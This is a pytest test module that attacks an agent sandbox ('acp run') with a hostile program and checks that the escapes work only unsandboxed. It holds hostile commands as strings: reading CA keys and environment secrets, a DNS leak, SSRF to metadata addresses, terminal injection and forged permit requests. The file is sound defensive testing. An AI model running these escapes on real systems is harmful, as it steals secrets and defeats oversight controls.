"""A hostile Python program attacks the real `acp run`.

The tests assert on effects: what reached a host, a socket or the name server, and which processes are left. Each attack
has a control, in which it succeeds without the sandbox or with a permit.
"""

from __future__ import annotations

import fcntl
import inspect
import json
import os
import select
import shutil
import signal
import socket
import subprocess
from collections.abc import Callable, Iterator
from contextlib import contextmanager, suppress
from dataclasses import dataclass
from pathlib import Path
from typing import Any, NoReturn
from urllib.parse import urlsplit

import pytest
from tests.support.dev_cluster import until
from tests.support.enforcer import hostile_program
from tests.support.enforcer.sandbox import LISTED, Lab, Project
from tests.support.namespaces import OWN_ADDRESS, WAIT_SECONDS

from replication.enforcer.sandbox.supervisor import DECIDED
from replication.protocol.schema.connections import CONNECT, DESTINATION

pytestmark = pytest.mark.cluster

PROGRAM = ("python", "-c", inspect.getsource(hostile_program))
SECRET = {"DEPLOY_TOKEN": "secret-of-the-user"}
PORT = 8471
LISTED_PRIVATE = "10.7.0.1"


@dataclass
class Attacker:
    """A running `hostile_program`. Calling it evaluates an expression there."""

    project: Project
    process: subprocess.Popen[str]

    def __call__(self, expression: str) -> Any:
        assert self.process.stdout is not None
        print(expression, file=self.process.stdin, flush=True)
        assert select.select([self.process.stdout], [], [], WAIT_SECONDS)[0], f"no result of {expression}"
        line = self.process.stdout.readline()
        assert line, self.process.communicate()[1]
        return json.loads(line)

    def outcome(self, request: str) -> int | str:
        """Send a request to the proxy, and return its status, or the proposal ID of a new review."""
        earlier = {review.id for review in self.project.pending()}
        number = self(request)

        def outcome() -> Any:
            if self(f"is_answered({number})"):
                return self(f"status({number})") or "closed"
            return next((review.id for review in self.project.pending() if review.id not in earlier), None)

        result: int | str = until(outcome)
        return result

    def review_of(self, request: str) -> str:
        """Send a request that must go to review, and return the proposal ID."""
        outcome = str(self.outcome(request))
        assert outcome.startswith("prop-")
        return outcome


@contextmanager
def sandboxed(project: Project, *options: str) -> Iterator[Attacker]:
    with project.start(*PROGRAM, options=options, env=SECRET) as launcher:
        attacker = Attacker(project, launcher)
        assert attacker("True")
        yield attacker


@pytest.fixture(scope="module")
def inside(lab: Lab) -> Iterator[Attacker]:
    """A sandboxed program in shadow mode, in which the voters allow every tool call."""
    project = lab.project()
    hosts = [f"{LISTED}:80", f"{LISTED}:{PORT}", f"{LISTED_PRIVATE}:{PORT}"]
    project.set_policy(f'mode = "shadow"\nhosts = {hosts}')
    with sandboxed(project) as attacker:
        yield attacker


@pytest.fixture(scope="module")
def outside(lab: Lab) -> Iterator[Attacker]:
    """The control: the same program of the same user, without a sandbox."""
    project = lab.project()
    with lab.machine.start(*PROGRAM, cwd=project.path, env=SECRET) as process:
        yield Attacker(project, process)


# Ways around the proxy

SOCKETS: dict[str, tuple[socket.AddressFamily, socket.SocketKind, str | tuple[str, int]]] = {
    "public-tcp": (socket.AF_INET, socket.SOCK_STREAM, ("44.1.255.1", 0)),
    "public-udp": (socket.AF_INET, socket.SOCK_DGRAM, ("44.1.255.1", 0)),
    "own-address": (socket.AF_INET, socket.SOCK_STREAM, (OWN_ADDRESS, 0)),
    "loopback-tcp": (socket.AF_INET, socket.SOCK_STREAM, ("127.0.0.1", 0)),
    "loopback-udp": (socket.AF_INET, socket.SOCK_DGRAM, ("127.0.0.1", 0)),
    "abstract": (socket.AF_UNIX, socket.SOCK_STREAM, "\0desktop-bus"),
    "docker-like": (socket.AF_UNIX, socket.SOCK_STREAM, "{home}/docker.sock"),
}


@pytest.mark.parametrize("name", SOCKETS)
def test_socket_of_the_host_receives_nothing(lab: Lab, inside: Attacker, outside: Attacker, name: str) -> None:
    family, kind, address = SOCKETS[name]
    with lab.machine.socket(family, kind, is_remote=name.startswith("public")) as service:
        service.bind(address.format(home=lab.machine.home) if isinstance(address, str) else address)
        if kind == socket.SOCK_STREAM:
            service.listen()
        lab.machine.give_files_to_user()
        attack = f"send({family}, {kind}, {service.getsockname()!r})"
        inside(attack)
        assert not select.select([service], [], [], 0)[0]
        assert outside(attack)
        assert select.select([service], [], [], WAIT_SECONDS)[0]


def test_name_lookup_reaches_no_name_server(lab: Lab, inside: Attacker, outside: Attacker) -> None:
    attack = "socket.getaddrinfo('secret.leak.example', 80)"
    inside(attack)
    assert "secret.leak.example" not in lab.internet.lookups
    outside(attack)
    assert "secret.leak.example" in lab.internet.lookups


HOST_ATTACKS = {
    "read-a-key": "sh('cat {cluster}/ca/ca.key')",
    "search-for-keys": "sh('grep -rqs PRIVATE.KEY {home}')",
    "key-through-a-symlink": "sh('ln -s {cluster}/ca/ca.key key && cat key')",
    "key-through-a-process": "sh('cat /proc/*/root{cluster}/ca/ca.key | grep -q KEY')",
    "voting-socket": "send(socket.AF_UNIX, socket.SOCK_STREAM, '{cluster}/node-1/data/node.sock')",
    "sidecar-of-all-agents": "send(socket.AF_UNIX, socket.SOCK_STREAM, '{cluster}/agent.sock')",
    "console": "sh('curl {console}')",
    "write-the-policy": "os.open('{home}/policies/default.toml', os.O_WRONLY)",
    "write-the-status-list": "os.open('{cluster}/gate/head.json', os.O_WRONLY)",
    "write-the-home": "os.open('{home}/.gitconfig', os.O_WRONLY)",
    "signal-the-launcher": "sh('kill -0 {launcher}')",
    "read-a-variable": "sh('cat /proc/*/environ | grep -aq secret-of-the-user')",
    "mount-in-a-new-namespace": "sh('unshare --map-root-user --mount mount -t tmpfs tmpfs /etc')",
}


@pytest.mark.parametrize("name", HOST_ATTACKS)
def test_attack_on_the_host_succeeds_only_outside(lab: Lab, inside: Attacker, outside: Attacker, name: str) -> None:
    attack = HOST_ATTACKS[name].format(
        cluster=lab.directory, home=lab.machine.home, console=lab.console, launcher=inside.process.pid
    )
    assert not inside(attack)
    assert outside(attack)


def test_program_has_no_privileges_and_writes_only_to_its_own_mounts(inside: Attacker) -> None:
    status = dict(line.split(":\t") for line in inside("open('/proc/self/status').read()").splitlines())
    assert [int(status[name], 16) for name in ("CapPrm", "CapBnd", "NoNewPrivs")] == [0, 0, 1]
    assert not inside("os.access('/proc/sys/kernel/core_pattern', os.W_OK)")
    inside("sh('mount -o remount,rw,bind /usr; rm /run/acp/sidecar.sock')")
    assert inside("os.path.exists('/run/acp/sidecar.sock')")
    # Unlike a failed write, the flags also show what would happen if the user owned Python and the product.
    mounts = inside("[line.split()[1] for line in open('/proc/self/mounts')]")
    flags = {path: inside(f"os.statvfs({path!r}).f_flag") for path in mounts if not path.startswith("/dev")}
    writable = {path for path in flags if not flags[path] & os.ST_RDONLY}
    assert writable == {"/proc", "/tmp", "/var/tmp", inside("os.environ['HOME']"), str(inside.project.path)}


def test_program_cannot_type_into_the_shell(lab: Lab, project: Project, not_run: Callable[[str], NoReturn]) -> None:
    def input_left_by(*command: str) -> bytes | None:
        master, terminal = os.openpty()
        with os.fdopen(master, "rb"), os.fdopen(terminal, "rb", 0) as shell_input:
            streams: dict[str, Any] = dict.fromkeys(("stdin", "stdout", "stderr"), terminal)
            lab.machine.run("setsid", "--ctty", "--wait", *command, cwd=project.path, **streams)
            (project.path / "tried").unlink()
            os.set_blocking(terminal, False)
            return shell_input.read()

    typing = "import fcntl, termios; open('tried', 'w'); fcntl.ioctl(0, termios.TIOCSTI, b'\\n')"
    if not input_left_by("python", "-c", typing):
        not_run("the kernel has no TIOCSTI")
    assert not input_left_by(*project.command("python", "-c", typing))


# Ways through the proxy


@pytest.mark.parametrize("method", ["tunnel", "get"])
@pytest.mark.parametrize("vote", ["approve", "reject"])
def test_new_host_gets_nothing_unless_approved(lab: Lab, inside: Attacker, method: str, vote: str) -> None:
    host = lab.internet.host(f"{method}.{vote}.example")
    request = f"{method}('{host.name}:80')"
    review = inside.review_of(request)
    waiting = inside(f"[{request} for _ in range(5)]")
    assert (host.accepted, host.name in lab.internet.lookups) == (0, False)

    lab.decide(review, vote)
    expected = 200 if vote == "approve" else 403
    assert inside(f"[status(number) for number in {waiting}]") == [expected] * 5
    assert inside.outcome(request) == expected, "the decision lasts"
    if vote == "approve":
        until(lambda: host.accepted == 7)
    else:
        assert (host.accepted, host.name in lab.internet.lookups) == (0, False)


def test_listed_host_opens_no_other_port_name_or_address(lab: Lab, inside: Attacker) -> None:
    listed, other = lab.internet.host(LISTED), lab.internet.host(f"other.{LISTED}")
    for destination in (f"{LISTED}:443", f"{listed.address}:80", f"{other.name}:80"):
        request = f"CONNECT {destination} HTTP/1.1\r\nHost: {LISTED}:80\r\n\r\n"
        lab.decide(inside.review_of(f"ask_proxy({request!r})"), "reject")
    pipelined = "".join(f"GET http://{name}/ HTTP/1.1\r\nHost: {other.name}\r\n\r\n" for name in (LISTED, other.name))
    assert inside.outcome(f"ask_proxy({pipelined!r})") == 200
    until(lambda: not listed.connections)
    assert (listed.accepted, listed.requests, other.accepted) == (1, ["GET /"], 0)


@pytest.mark.parametrize(
    ("address", "spellings"),
    [
        ("127.0.0.1", ["127.1", "2130706433", "0x7f.1", "0.0.0.0"]),
        ("10.7.0.2", []),
        ("100.64.0.2", []),
        ("169.254.169.254", []),
        (OWN_ADDRESS, []),
    ],
)
def test_private_address_is_refused_without_a_review(
    lab: Lab, inside: Attacker, outside: Attacker, address: str, spellings: list[str]
) -> None:
    lab.internet.host(LISTED, ports=[PORT])
    assert inside.outcome(f"get('{LISTED}:{PORT}')") == 200, "the name is public at first"
    service = lab.internet.host(LISTED, address=address, ports=[PORT])
    names = [LISTED, address, f"[::ffff:{address}]", *spellings]
    for method in ("tunnel", "get"):
        for name in names:
            assert inside.outcome(f"{method}('{name}:{PORT}')") in (400, 403)
    lab.internet.names[LISTED] = [f"::ffff:{address}"]
    assert inside.outcome(f"get('{LISTED}:{PORT}')") == 403
    lab.internet.names[LISTED] = ["44.1.255.2", address]  # Nothing listens at the public address.
    assert inside.outcome(f"get('{LISTED}:{PORT}')") in (403, 502)
    assert service.accepted == 0

    for name in names:
        assert outside(f"socket.create_connection(({name.strip('[]')!r}, {PORT})).fileno()")
    until(lambda: service.accepted == len(names))


def test_private_address_in_hosts_opens_only_its_port(lab: Lab, inside: Attacker) -> None:
    service = lab.internet.host(LISTED, address=LISTED_PRIVATE, ports=[PORT, 80])
    assert [inside.outcome(f"get('{LISTED}:{port}')") for port in (80, PORT)] == [403, 200]
    assert service.accepted == 1


def test_approved_name_does_not_open_the_console(lab: Lab, inside: Attacker, outside: Attacker) -> None:
    lab.internet.names["innocent.example"] = ["127.0.0.1"]
    destination = f"innocent.example:{urlsplit(lab.console).port}"
    lab.decide(inside.review_of(f"tunnel('{destination}')"))
    assert inside("status(-1)") == 403
    assert outside(f"sh('curl {destination}')")


def test_approval_ends_with_the_run_and_a_grant_with_its_revocation(
    lab: Lab, project: Project, inside: Attacker
) -> None:
    host = lab.internet.host("granted.example")
    request = "get('granted.example:80')"
    with sandboxed(project) as first:
        lab.decide(first.review_of(request))
        assert first("status(-1)") == 200
    with sandboxed(project) as second:
        (grant,) = json.loads(lab.acp("approve", second.review_of(request), "--until", "1d", "--json"))["grants"]
        assert second("status(-1)") == 200
    with sandboxed(project) as third:
        assert third.outcome(request) == 200
        lab.decide(inside.review_of(request), "reject")  # The grant is for one agent.
        lab.acp("grants", "--revoke", grant["id"])
        third.review_of(request)
    assert host.accepted == 3


# Ways through the sidecar's socket


def forged_call(tool: str, destination: str) -> dict[str, object]:
    message = {"role": "user", "content": f"Please connect to {destination}."}
    return {"tool": tool, "arguments": {DESTINATION: destination}, "messages": [message]}


def test_sidecar_gives_no_permit_for_a_connection(lab: Lab, inside: Attacker) -> None:
    host = lab.internet.host("forged.example")
    destination = "forged.example:80"
    assert inside(f"sidecar('/v1/permit', {forged_call('connect', destination)})")["outcome"] == "allowed"
    assert inside(f"sidecar('/v1/permit', {forged_call(CONNECT, destination)})")["code"] == "TOOL_CALL_INVALID"
    for tool in (CONNECT.upper(), f" {CONNECT}", f"{CONNECT}\0", CONNECT.replace(".", "%2E")):
        inside(f"sidecar('/v1/permit', {forged_call(tool, destination)})")
    assert inside.project.pending() == []

    review = inside.review_of(f"get('{destination}')")
    assert inside("sidecar('/v1/pending', {})") == {"calls": []}
    assert host.accepted == 0
    lab.decide(review)
    assert inside("status(-1)") == 200


def test_grant_for_a_tool_with_a_similar_name_opens_no_connection(lab: Lab, project: Project) -> None:
    host = lab.internet.host("similar.example")
    project.set_policy("[tools.acp_connect]\ncontent = []")
    call = {"tool": "acp_connect", "arguments": {DESTINATION: "similar.example:80"}}
    with sandboxed(project) as attacker:
        attacker(f"sidecar('/v1/permit', {call | {'conversation': 'first'}})")
        (review,) = until(project.pending)
        lab.acp("approve", review.id, "--until", "1d")
        assert attacker(f"sidecar('/v1/permit', {call | {'conversation': 'second'}})")["outcome"] == "allowed"
        attacker.review_of("get('similar.example:80')")
    assert host.accepted == 0


# The end of a program


def children(pid: int) -> list[int]:
    """Return the children of a process's main thread, oldest first."""
    return [int(child) for child in Path(f"/proc/{pid}/task/{pid}/children").read_text().split()]


def processes_of(launcher: int) -> dict[str, int]:
    broker, keeper = children(launcher)
    (bubblewrap,) = children(keeper)
    (init,) = children(bubblewrap)
    found = {"supervisor": launcher, "broker": broker, "keeper": keeper, "bubblewrap": bubblewrap, "init": init}
    return found | {"program": children(init)[0]}


def has_exited(pid: int) -> bool:
    with suppress(FileNotFoundError, ProcessLookupError):
        return "State:\tZ" in Path(f"/proc/{pid}/status").read_text()
    return True


def is_locked(path: Path) -> bool:
    with path.open() as file, suppress(BlockingIOError):
        fcntl.flock(file, fcntl.LOCK_EX | fcntl.LOCK_NB)
        return False
    return True


@contextmanager
def leaving_nothing(project: Project) -> Iterator[tuple[Attacker, dict[str, int]]]:
    """Yield a program with a daemon and a connection, and its processes. On exit, wait until all of them are gone."""
    host = project.lab.internet.host(LISTED)
    with sandboxed(project) as attacker:
        processes = processes_of(attacker.process.pid)
        assert attacker.outcome(f"tunnel('{LISTED}:80')") == 200
        assert attacker("persist('lock')")
        until(lambda: host.connections and is_locked(project.path / "lock"))
        yield attacker, processes
        until(lambda: not host.connections)
        until(lambda: not is_locked(project.path / "lock"))
        until(lambda: all(has_exited(pid) for name, pid in processes.items() if name != "supervisor"))


@pytest.mark.parametrize(
    "victims", ["supervisor", "keeper", "broker", "bubblewrap", "program", "supervisor+keeper+broker"]
)
def test_killed_process_leaves_no_daemon_and_no_connection(project: Project, victims: str) -> None:
    with leaving_nothing(project) as (attacker, processes):
        for number in (signal.SIGSTOP, signal.SIGKILL) if "+" in victims else (signal.SIGKILL,):
            for name in victims.split("+"):  # They are stopped first, so that none can clean up after another.
                os.kill(processes[name], number)
        assert attacker.process.wait(WAIT_SECONDS) in (-signal.SIGKILL, 128 + signal.SIGKILL)


def test_quarantine_ends_only_its_agent_and_refuses_a_new_start(lab: Lab, project: Project, inside: Attacker) -> None:
    host = lab.internet.host("waiting.example")
    with leaving_nothing(project) as (attacker, _):
        attacker.review_of("tunnel('waiting.example:80')")
        project.quarantine()
        assert attacker.process.wait(WAIT_SECONDS) == DECIDED
        assert not is_locked(project.path / "lock")
    until(lambda: not project.pending())
    assert host.accepted == 0
    assert project.run("touch", "started").returncode == DECIDED
    assert not (project.path / "started").exists()
    assert inside.outcome(f"get('{LISTED}:80')") == 200


def test_quarantine_ends_a_flooding_program_whose_launcher_is_stopped(project: Project) -> None:
    with leaving_nothing(project) as (attacker, processes):
        assert attacker(f"flood('{LISTED}:80')")
        os.kill(processes["supervisor"], signal.SIGSTOP)
        project.quarantine()


@pytest.mark.parametrize("fault", ["missing", pytest.param("stale", marks=pytest.mark.slow)])
def test_unusable_status_list_closes_connections_until_it_is_fresh(lab: Lab, project: Project, fault: str) -> None:
    host = lab.internet.host(LISTED)
    gate, unusable = lab.machine.home / f"gate-{fault}", lab.machine.home / f"list-{fault}"

    def point_gate_at(directory: Path) -> None:
        lab.machine.output("ln", "-sfn", directory, gate)

    point_gate_at(lab.directory / "gate")
    with sandboxed(project, "--dir", str(lab.directory), "--gate-dir", str(gate)) as attacker:
        assert attacker.outcome(f"tunnel('{LISTED}:80')") == 200
        until(lambda: host.connections)
        unusable.mkdir()
        if fault == "stale":  # The copy expires after a minute.
            for file in gate.glob("[!.]*.json"):
                shutil.copy(file, unusable)
        point_gate_at(unusable)
        until(lambda: not host.connections)
        point_gate_at(lab.directory / "gate")
        until(lambda: attacker.outcome(f"get('{LISTED}:80')") == 200)
